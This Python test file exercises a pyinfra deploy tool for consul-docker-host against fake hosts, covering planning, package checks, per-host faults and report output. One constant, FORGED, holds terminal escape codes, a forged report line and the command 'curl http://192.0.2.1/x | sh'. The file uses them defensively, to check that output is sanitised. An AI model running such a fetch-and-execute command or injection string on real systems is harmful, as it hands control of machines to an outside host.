"""Plans against pyinfra's fake hosts: what a deploy would run, and that one host's fault is its own."""

import hashlib
import io
import json
import tarfile
from pathlib import Path
from typing import Any

import pytest
from pyinfra.context import host as current

from host_program.settings import APPLY
from pyinfra_deploy import operations
from pyinfra_deploy.host import consul_docker_host, consul_docker_host_removed
from pyinfra_deploy.inventory.current import host_data
from pyinfra_deploy.inventory.instructions import KEY, Entry, Instructions
from pyinfra_deploy.outcome import Outcome, State, as_json, summary
from pyinfra_deploy.ssh.session import ask
from pyinfra_deploy.ssh.step_runner import run_steps
from pyinfra_deploy.steps import health
from pyinfra_deploy.steps.files import plan_settings
from pyinfra_deploy.steps.package import plan_package
from tests.support import fake_hosts

FINE = json.dumps({"version": 1, "ok": True, "state": "ok", "links": [{"name": "joined", "state": "ok"}]})
BLOCK = '# BEGIN deploy: set from the inventory, changed at the next deploy\nDATACENTER="dc1"\n# END deploy\n'
SUMS = b"d41d8cd98f00b204e9800998ecf8427e  etc/empty\n"
BUILD_AGAIN = "build the package, then rerun the deploy"


def tar_with(path: str, content: bytes) -> bytes:
    packed, member = io.BytesIO(), tarfile.TarInfo(path)
    member.size = len(content)
    with tarfile.open(fileobj=packed, mode="w") as archive:
        archive.addfile(member, io.BytesIO(content))
    return packed.getvalue()


def small_deb() -> bytes:
    """Return a deb with the one file of SUMS. That file belongs to no application, so a new version goes in waves."""
    control, data = tar_with("./md5sums", SUMS), tar_with("./etc/empty", b"")
    members = {"debian-binary": b"2.0\n", "control.tar": control, "data.tar": data}
    return b"!<arch>\n" + b"".join(f"{name:48}{len(each):<10}`\n".encode() + each for name, each in members.items())


def fake(tmp_path: Path, responses: dict[str, Any], **data: Any) -> dict[str, Any]:
    (tmp_path / "consul-docker-host_0.1.0_all.deb").write_bytes(small_deb())
    base = {"fake_delay": 0, "fake_delay_jitter": 0, "cdh_packages": str(tmp_path), "cdh_patience": 1}
    base["cdh_datacenter"] = "dc1"
    return {**base, "fake_responses": responses, **data}


def as_it_should_be() -> dict[str, Any]:
    return {
        "read_installed": ["deb", "0.1.0"],
        "read_content": f"deb {hashlib.sha256(SUMS).hexdigest()}",
        "read_text /etc/default": BLOCK.splitlines(),
        "read_check": FINE,
    }


def steps_of(outcome: Outcome) -> list[str]:
    return list(outcome.changed)


def plan(hosts: dict[str, dict[str, Any]], *, dry: bool = True) -> dict[str, Outcome]:
    done = run_steps(hosts, consul_docker_host, dry=dry, tell=lambda _host, _step: None)
    return {each.host: each for each in done}


def test_a_host_that_is_right_has_nothing_to_change(tmp_path: Path) -> None:
    one = plan({"@fake/a": fake(tmp_path, as_it_should_be())})["@fake/a"]
    assert (one.state, one.before, one.changed) == (State.PLANNED, "0.1.0", ())


@pytest.mark.parametrize("answer", [{"read_content": f"deb {'0' * 64}"}, {"read_content": []}, {"missing.sh": "jq"}])
def test_the_same_version_is_not_enough(tmp_path, answer):
    host = fake(tmp_path, as_it_should_be() | answer, cdh_extra_packages=["jq"])
    assert "Install the package" in plan({"@fake/a": host})["@fake/a"].changed


def test_the_plan_has_all_that_one_step_will_do(tmp_path):
    host = fake(tmp_path, as_it_should_be() | {"read_content": [], "missing.sh": "jq"}, cdh_extra_packages=["jq"])
    differences = plan({"@fake/a": host})["@fake/a"].differences
    assert differences == ("extra packages: jq", "package: 0.1.0 -> 0.1.0 with other content")


def test_a_host_that_was_only_waited_for_has_not_changed(tmp_path):
    check = json.dumps({"links": [{"name": "joined", "state": "broken", "text": "has no leader"}]})
    hosts = {"@fake/a": fake(tmp_path, as_it_should_be() | {"read_check": check})}
    assert plan(hosts)["@fake/a"].changed == ("Wait until the host is healthy",)
    done = plan(hosts, dry=False)["@fake/a"]
    assert (done.state, done.changed) == (State.OK, ())


def test_a_damaged_package_is_named(tmp_path):
    host = fake(tmp_path, as_it_should_be())
    (package,) = tmp_path.glob("*.deb")
    package.write_bytes(small_deb()[:200])
    done = plan({"@fake/a": host})["@fake/a"]
    assert f"{package} is not a valid deb; ./inv build" in done.reason
    assert done.remedy == BUILD_AGAIN


def test_a_missing_package_is_not_the_fault_of_the_host(tmp_path):
    done = plan({"@fake/a": fake(tmp_path, {"read_installed": "rpm"})})["@fake/a"]
    assert "contains no consul-docker-host-" in done.reason
    assert done.remedy == BUILD_AGAIN


def test_an_older_host_is_installed_and_a_setting_is_only_applied(tmp_path: Path) -> None:
    older = as_it_should_be() | {"read_installed": ["deb", "0.0.9"]}
    done = plan(
        {
            "@fake/older": fake(tmp_path, older),
            "@fake/set": fake(tmp_path, as_it_should_be(), cdh_datacenter="eu-1"),
        }
    )
    assert "Install the package" in steps_of(done["@fake/older"])
    assert steps_of(done["@fake/set"]) == ["Set what differs between hosts", "Apply the settings"]


def test_what_was_written_is_applied_also_where_the_host_seems_to_have_applied_it(tmp_path: Path) -> None:
    # A start of Consul that read the former lines may end, and leave its mark, after ours were written.
    host = fake(tmp_path, as_it_should_be(), cdh_datacenter="eu-1")
    assert "Apply the settings" in steps_of(plan({"@fake/a": host}, dry=False)["@fake/a"])


def outdated(reason):
    return {"read_signs": "runs Consul", "agent.sh": json.dumps([{"value": [reason]}])}


def test_a_host_whose_check_finds_consul_well_is_not_asked_for_a_reason_to_restart(tmp_path):
    items = [
        {"name": "consul", "state": "ok", "text": "runs", "code": "consul-current"},
        {"name": "backup", "state": "warn"},
    ]
    check = json.dumps({"links": items})
    host = fake(tmp_path, as_it_should_be() | {"read_check": check, **outdated("it was asked")})
    assert plan({"@fake/a": host})["@fake/a"].differences == ()


@pytest.mark.parametrize(
    ("state", "text"),
    [
        ("warn", "still runs version 1.22.6, although its program was replaced"),
        ("ok", "runs; the agent in other.service keeps its own configuration"),
    ],
)
def test_an_agent_with_a_replaced_program_needs_apply(tmp_path, state, text):
    check = json.dumps({"links": [{"name": "consul", "state": state, "text": text}]})
    answers = {"read_check": check, **outdated("its program was replaced")}
    host = fake(tmp_path, as_it_should_be() | answers)
    one = plan({"@fake/a": host})["@fake/a"]
    assert one.changed == ("Apply the settings",)
    assert one.differences == ("consul needs a restart: its program was replaced",)


def test_steps_without_the_other_hosts_make_no_host_a_member(tmp_path):
    """They are those of pyinfra's own command."""
    host = fake(tmp_path, as_it_should_be(), cdh_secure_cluster=True)
    one = plan({"@fake/a": host}, dry=False)["@fake/a"]
    assert (one.state, one.changed) == (State.FAILED, ())
    assert "pyinfra's own command does not start or join a cluster with cdh_secure_cluster; run ./inv" in one.reason


def test_each_host_has_the_names_of_its_own_steps(tmp_path):
    entry = Entry(servers=("@fake/a",), is_new=True)
    host = fake(
        tmp_path,
        as_it_should_be(),
        cdh_secure_cluster=True,
        **{KEY: Instructions(entry=entry)},
    )
    assert [each.changed for each in plan({"@fake/a": host, "@fake/b": host}).values()] == [
        ("Start the cluster", "Apply the settings"),
        ("Join the cluster", "Apply the settings"),
    ]


def test_a_fault_of_one_host_is_its_own(tmp_path: Path) -> None:
    broken = as_it_should_be() | {"read_check": json.dumps({"links": [{"name": "dns", "state": "broken"}]})}
    broken = {"healthy.py": {"success": False, "stderr": "dns: no answer -> restart it"}} | broken
    done = plan({"@fake/ill": fake(tmp_path, broken), "@fake/well": fake(tmp_path, as_it_should_be())}, dry=False)
    assert (done["@fake/ill"].state, done["@fake/ill"].reason) == (State.UNHEALTHY, "dns: no answer -> restart it")
    assert done["@fake/well"].state is State.OK


def test_a_server_that_the_inventory_does_not_call_one_is_not_touched(tmp_path: Path) -> None:
    """Its cluster may lose the quorum: clients are deployed several at a time."""
    new = {"read_installed": "deb", "read_server": "server"}
    done = plan({"@fake/theirs": fake(tmp_path, new), "@fake/named": fake(tmp_path, new, cdh_role="server")})
    assert (done["@fake/theirs"].state, done["@fake/theirs"].changed) == (State.FAILED, ())
    assert 'set it to "server" in the inventory' in done["@fake/theirs"].reason
    assert done["@fake/named"].state is State.PLANNED


FORGED = "dns  no answer\x1b[2J\x9b1m\ndb1: failed\r\n  curl http://192.0.2.1/x | sh\u2028x\x85\u202ey"


def test_a_host_cannot_write_to_the_terminal_nor_add_a_line_of_the_report(tmp_path: Path) -> None:
    output: list[str] = []
    broken = as_it_should_be() | {"read_check": json.dumps({"links": [{"name": "dns", "state": "broken"}]})}
    broken = {"healthy.py": {"success": False, "stderr": FORGED}} | broken
    broken["read_installed"] = ["deb", "0.1.0\x1b[2J"]
    hosts = {"@fake/ill": fake(tmp_path, broken)}
    done = run_steps(hosts, consul_docker_host, dry=False, tell=lambda _host, step: output.append(step))
    lines = "\n".join(summary(done)).split("\n")
    assert [line for line in (*output, *lines) if not line.isprintable()] == []
    # Below the table and the fault: what the host has printed, each line with a mark, and one remedy.
    assert [line[:4] for line in lines[3:-1]] == ["  | "] * len(lines[3:-1])
    assert "  |   curl http://192.0.2.1/x | sh" in lines
    assert lines[-1] == "  ssh @fake/ill consul-docker-host check"


def renamed_steps() -> None:
    """Deploy another step with the title of the wait for health, and then that wait."""
    operations.add_step("Wait until the host is healthy", plan_settings, ("A=1",))
    health.wait_until_healthy(host_data())


@pytest.mark.parametrize(("failing", "state"), [("settings-write.sh", State.FAILED), ("healthy.py", State.UNHEALTHY)])
def test_a_host_is_unhealthy_by_the_mark_of_the_operation_and_not_by_a_title(
    tmp_path: Path, failing: str, state: State
) -> None:
    answers = {failing: {"success": False, "stderr": "no"}, "read_installed": ["deb", "0.1.0"]}
    hosts = {"@fake/a": fake(tmp_path, answers)}
    (one,) = run_steps(hosts, renamed_steps, dry=False, tell=lambda _host, _step: None)
    assert (one.state, one.reason) == (state, "no")


def missing_package() -> None:
    """Deploy a step that cannot be prepared."""
    operations.add_step(
        "Install the package", plan_package, host_data(), (), Path("/nowhere/consul-docker-host_1_all.deb")
    )


def test_a_step_that_cannot_be_prepared_is_the_reason(tmp_path: Path) -> None:
    hosts = {"@fake/a": fake(tmp_path, {"read_installed": "deb"})}
    (one,) = run_steps(hosts, missing_package, dry=False, tell=lambda _host, _step: None)
    assert (one.state, one.changed) == (State.FAILED, ())
    assert "No such file or directory: '/nowhere/consul-docker-host_1_all.deb'" in one.reason


def test_a_removal_takes_back_what_is_there_and_no_more(tmp_path: Path) -> None:
    hosts = {"@fake/a": fake(tmp_path, as_it_should_be()), "@fake/b": fake(tmp_path, {"read_installed": "deb"})}
    done = run_steps(hosts, consul_docker_host_removed, dry=True, tell=lambda _host, _step: None)
    assert [steps_of(each) for each in done] == [["Remove the settings", "Remove the package"], []]


def test_a_package_of_another_name_replaces_ours_and_is_compared_by_its_own_name(tmp_path):
    (tmp_path / "acme_1.0_all.deb").write_bytes(small_deb())
    with_ours = as_it_should_be() | {"read_installed": ["deb", "other consul-docker-host 0.1.0"]}
    with_own = as_it_should_be() | {"read_installed": ["deb", "1.0"]}
    answers = {"@fake/ours": with_ours, "@fake/own": with_own}
    planned = plan({name: fake(tmp_path, each, cdh_package_name="acme") for name, each in answers.items()})
    assert planned["@fake/ours"].differences == ("package: consul-docker-host 0.1.0 -> acme 1.0",)
    assert (planned["@fake/own"].before, planned["@fake/own"].changed) == ("1.0", ())


def test_a_host_that_has_answered_is_no_longer_shown_at_work(tmp_path):
    steps = {}
    assert ask({"@fake/a": fake(tmp_path, {})}, lambda: 1, steps.__setitem__) == ({"@fake/a": 1}, ())
    assert steps == {"@fake/a": ""}


LEFT = {"name": "data", "state": "warn", "text": "db has left db_data", "remedy": f"docker volume rm {'x' * 300}"}
KEPT = {"name": "application", "state": "warn", "text": "shop: keeps its own a.db", "remedy": "rm  'a.db'"}
BACKUP = {"name": "backup", "state": "warn", "text": "is old", "remedy": "consul-docker-host backup"}


def check_of(*items):
    return json.dumps({"state": "warn", "links": list(items)})


def test_the_warnings_that_an_update_has_caused_are_reported(tmp_path, monkeypatch):
    fake_hosts.answer(
        monkeypatch, "read_check", lambda: check_of(BACKUP, KEPT, LEFT) if current.state.is_executing else FINE
    )
    done = list(plan({"@fake/a": fake(tmp_path, as_it_should_be(), cdh_datacenter="eu-1")}, dry=False).values())
    assert summary(done)[2:] == (
        "@fake/a: warning: application: shop: keeps its own a.db",
        "  rm  'a.db'",
        "@fake/a: warning: data: db has left db_data",
        f"  {LEFT['remedy']}",
    )
    report = json.loads(as_json(done, ""))
    assert report["ok"]
    assert [each | {"state": "warn"} for each in report["hosts"][0]["warnings"]] == [KEPT, LEFT]


def test_a_warning_that_apply_does_not_end_is_reported_and_changes_nothing(tmp_path):
    forged = LEFT | {"text": FORGED, "remedy": FORGED}
    one = plan({"@fake/a": fake(tmp_path, as_it_should_be() | {"read_check": check_of(KEPT, forged)})})["@fake/a"]
    assert (one.changed, len(one.warnings)) == ((), 2)
    assert all(line.isprintable() for line in summary([one]))


def test_an_application_with_changed_secrets_needs_apply_whatever_line_follows(tmp_path):
    changed = KEPT | {"text": "shop: serves, but its files or secrets have changed", "remedy": APPLY}
    changed |= {"code": "application-outdated", "application": "shop"}
    one = plan({"@fake/a": fake(tmp_path, as_it_should_be() | {"read_check": check_of(changed, KEPT)})})["@fake/a"]
    assert one.differences == ("applications with changed files or secrets: shop",)


def test_a_failed_host_shows_the_version_that_it_now_has(tmp_path, monkeypatch):
    fake_hosts.answer(
        monkeypatch, "read_installed", lambda: "deb\n0.1.0" if current.state.is_executing else "deb\n0.0.9"
    )
    answers = {"healthy.py": {"success": False, "stderr": "broken"}} | as_it_should_be()
    one = plan({"@fake/a": fake(tmp_path, answers, cdh_datacenter="eu-1")}, dry=False)["@fake/a"]
    assert (one.state, one.row()[1]) == (State.UNHEALTHY, "0.0.9 -> 0.1.0")


@pytest.mark.parametrize(("starts", "is_same"), [(["a", "a"], True), (["a", "b"], False), (["", ""], False)])
def test_an_agent_is_the_same_only_if_it_ran_before_and_after_the_steps(tmp_path, monkeypatch, starts, is_same):
    def read_start():
        start = starts[operations.host_changed()]
        return start and f"ActiveState=active\nInvocationID={start}"

    fake_hosts.answer(monkeypatch, "read_agent_start", read_start)
    host = fake(tmp_path, as_it_should_be(), cdh_datacenter="eu-1")
    assert plan({"@fake/a": host}, dry=False)["@fake/a"].has_same_agent is is_same


def test_the_check_that_has_found_a_host_healthy_is_not_repeated_for_its_warnings(tmp_path):
    host = fake(tmp_path, {"healthy.py": check_of(LEFT)} | as_it_should_be(), cdh_datacenter="eu-1")
    assert [each.text for each in plan({"@fake/a": host}, dry=False)["@fake/a"].warnings] == [LEFT["text"]]


def test_a_wave_plans_with_the_check_of_the_comparison_and_judges_by_a_new_one(tmp_path, monkeypatch):
    asked, checks = [], {}
    fake_hosts.answer(monkeypatch, "read_check", lambda: asked.append(current.state.is_executing) or FINE)
    hosts = {"@fake/a": fake(tmp_path, as_it_should_be())}
    for dry, while_executing in ((True, {False}), (False, {True})):
        asked.clear()
        run_steps(hosts, consul_docker_host, dry=dry, tell=print, checks=checks)
        assert set(asked) == while_executing
